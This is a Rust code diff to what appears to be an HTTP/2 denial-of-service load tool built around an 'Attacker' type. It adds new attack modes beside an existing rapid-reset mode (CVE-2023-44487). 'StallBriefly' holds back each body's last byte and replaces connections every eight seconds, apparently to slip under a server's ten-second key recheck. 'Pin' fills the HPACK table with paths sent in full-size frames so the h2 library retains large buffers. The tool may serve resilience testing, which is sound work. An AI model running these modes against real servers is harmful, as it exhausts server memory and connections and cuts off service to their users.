@@ -10,6 +10,7 @@ use std::{
         Arc,
         atomic::{AtomicU64, Ordering::Relaxed},
     },
+    time::Duration,
 };
 
 use anyhow::Result;
@@ -17,7 +18,7 @@ use bytes::{Buf, BufMut, Bytes, BytesMut};
 use foldhash::HashSet;
 use tokio::{
     io::{AsyncRead, AsyncReadExt, AsyncWrite, AsyncWriteExt},
-    time::sleep,
+    time::{sleep, timeout},
 };
 
 use super::{Attacker, Effort, REDIAL_PAUSE};
@@ -48,6 +49,11 @@ const WIDE_WINDOW_BYTES: u32 = 1 << 30;
 /// No more is prepared while this much waits for the socket.
 const OUTPUT_BYTES_MAX: usize = 16 << 10;
 
+/// Within the ten seconds after which a replica used to check a connection's key again.
+const BRIEF_LIFE: Duration = Duration::from_secs(8);
+/// About as many paths as HPACK's default table holds.
+const PINS: u32 = 100;
+
 /// Keeps calls in flight. Each call that ends is replaced at once, and so is each connection.
 pub(super) struct Calls {
     pub(super) connections: usize,
@@ -69,8 +75,19 @@ pub(super) enum Conduct {
     NeverRead,
     /// It sends the body but for the last byte.
     Stall,
+    /// Likewise, and it replaces each connection every few seconds.
+    StallBriefly,
+    /// After one call, it fills HPACK's table with short paths, each from a full frame, and then
+    /// only answers pings. `h2` keeps the whole buffer in which such a path arrived.
+    Pin,
     /// It cancels the call as soon as it has made it (CVE-2023-44487).
     Reset,
+}
+
+impl Conduct {
+    fn stalls(self) -> bool {
+        matches!(self, Self::Stall | Self::StallBriefly)
+    }
 }
 
 struct Shared {
@@ -91,7 +108,9 @@ impl Calls {
             tokio::spawn(async move {
                 loop {
                     if let Ok(stream) = shared.attacker.connect_tls(&tls).await {
-                        let Err(_closed) = Connection::new(&shared).run(stream).await;
+                        let is_brief = shared.calls.conduct == Conduct::StallBriefly;
+                        let life = if is_brief { BRIEF_LIFE } else { Duration::MAX };
+                        _ = timeout(life, Connection::new(&shared).run(stream)).await;
                     }
                     sleep(REDIAL_PAUSE).await;
                 }
@@ -184,6 +203,9 @@ impl<'a> Connection<'a> {
             && self.awaited.is_none()
             && self.output.len() < OUTPUT_BYTES_MAX
         {
+            if calls.conduct == Conduct::Pin && self.next_stream > 1 {
+                return self.pin();
+            }
             let (stream, mut body) = (self.next_stream, (calls.body)(begun.fetch_add(1, Relaxed)));
             self.next_stream += 2;
             self.effort.calls += 1;
@@ -193,7 +215,7 @@ impl<'a> Connection<'a> {
                 put_frame(&mut self.output, RST_STREAM, 0, stream, &CANCEL.to_be_bytes());
                 continue;
             }
-            if calls.conduct == Conduct::Stall {
+            if calls.conduct.stalls() {
                 body.truncate(body.len() - 1);
             }
             self.awaited = (calls.conduct == Conduct::NeverRead).then_some(stream);
@@ -203,8 +225,21 @@ impl<'a> Connection<'a> {
         }
     }
 
+    fn pin(&mut self) {
+        /// `GET`, `https`, and `:path: /` as a literal for the table.
+        const START: &[u8] = b"\x82\x87\x44\x01/";
+        if self.next_stream / 2 <= PINS {
+            let filler = header_block(&[("x", "x".repeat(FRAME_BYTES_MAX - 32))]);
+            let (flags, block) = (END_HEADERS | END_STREAM, [START, &filler].concat());
+            put_frame(&mut self.output, HEADERS, flags, self.next_stream, &block);
+            self.open.insert(self.next_stream);
+            self.next_stream += 2;
+            self.effort.calls += 1;
+        }
+    }
+
     fn upload(&mut self) {
-        let last_flags = if self.shared.calls.conduct == Conduct::Stall { 0 } else { END_STREAM };
+        let last_flags = if self.shared.calls.conduct.stalls() { 0 } else { END_STREAM };
         self.uploads.retain_mut(|Upload { stream, rest, window }| {
             while self.output.len() < OUTPUT_BYTES_MAX
                 && let count @ 1.. = rest.len().min(FRAME_BYTES_MAX).min(*window).min(self.window)
